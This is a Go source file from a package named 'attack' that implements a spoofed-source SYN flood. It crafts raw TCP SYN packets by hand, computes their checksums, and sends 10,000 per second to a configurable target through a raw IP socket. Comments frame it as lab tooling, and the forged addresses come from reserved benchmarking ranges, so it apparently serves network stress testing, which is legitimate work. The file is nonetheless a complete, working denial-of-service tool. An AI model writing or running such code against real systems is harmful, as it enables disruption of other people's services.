package attack

import (
	"context"
	"encoding/binary"
	"math/rand/v2"
	"net"
	"net/netip"
	"slices"
	"time"

	"golang.org/x/sys/unix"
)

// forgedPerSecond is how many connections one client of Syns or Initials begins.
const forgedPerSecond = 10_000

// syns begins connections in the name of addresses that nobody has, so that the target waits for the end of each
// handshake. It writes the packets itself: a socket for each would take a whole processor from the lab.
func (a *Attack) syns(ctx context.Context) error { return a.forge(ctx, syn) }

// forge sends IP packets from addresses that nobody has, until ctx ends.
func (a *Attack) forge(ctx context.Context, packet func(from, to netip.AddrPort) []byte) error {
	target, network := a.config.Target, "ip4:255" // with the protocol 255, the kernel adds no IP header
	if target.Addr().Is6() {
		network = "ip6:255"
	}
	conn, err := net.ListenIP(network, nil)
	if err != nil {
		return err
	}
	defer func() { _ = conn.Close() }()
	to := &net.IPAddr{IP: target.Addr().AsSlice()}
	tick := time.NewTicker(time.Millisecond)
	defer tick.Stop()
	for began, sent := time.Now(), 0; ; {
		select {
		case <-ctx.Done():
			return ctx.Err()
		case <-tick.C:
		}
		for due := int(time.Since(began).Seconds() * forgedPerSecond); sent < due && ctx.Err() == nil; sent++ {
			if _, err := conn.WriteToIP(packet(nobody(target.Addr().Is6()), target), to); err != nil {
				return err
			}
			a.met.Add(1)
		}
	}
}

// nobody returns an address and a port from the ranges that RFC 2544 and RFC 5180 reserve for tests of networks.
func nobody(ipv6 bool) netip.AddrPort {
	high, low, port := byte(rand.IntN(256)), byte(1+rand.IntN(254)), uint16(1024+rand.IntN(1<<16-1024))
	if ipv6 {
		return netip.AddrPortFrom(netip.AddrFrom16([16]byte{0x20, 0x01, 0, 2, 14: high, 15: low}), port)
	}
	return netip.AddrPortFrom(netip.AddrFrom4([4]byte{198, 18, high, low}), port)
}

// syn returns the IP packet that begins a connection.
func syn(from, to netip.AddrPort) []byte {
	const size, flagSYN = 20, 2
	segment := make([]byte, size)
	binary.BigEndian.PutUint32(segment[4:], rand.Uint32())
	segment[12], segment[13], segment[14] = size/4<<4, flagSYN, 0xff // the last one is the window's high byte
	return ipPacket(from, to, unix.IPPROTO_TCP, segment, 16)
}

// ipPacket fills in the ports and the checksum of a TCP or UDP segment of even length, and adds the IP header.
func ipPacket(from, to netip.AddrPort, protocol byte, segment []byte, checksumAt int) []byte {
	const hops = 64
	binary.BigEndian.PutUint16(segment[0:], from.Port())
	binary.BigEndian.PutUint16(segment[2:], to.Port())
	addresses, size := slices.Concat(from.Addr().AsSlice(), to.Addr().AsSlice()), len(segment)

	sum := int(protocol) + size // RFC 9293 section 3.1, RFC 768
	for word := range slices.Chunk(slices.Concat(addresses, segment), 2) {
		sum += int(binary.BigEndian.Uint16(word))
	}
	binary.BigEndian.PutUint16(segment[checksumAt:], ^uint16(sum%0xffff))

	if to.Addr().Is6() {
		return slices.Concat([]byte{6 << 4, 0, 0, 0, byte(size >> 8), byte(size), protocol, hops}, addresses, segment)
	}
	// The kernel fills in the length and the checksum of this header: see raw(7).
	return slices.Concat([]byte{4<<4 | 5, 0, 0, 0, 0, 0, 0, 0, hops, protocol, 0, 0}, addresses, segment)
}
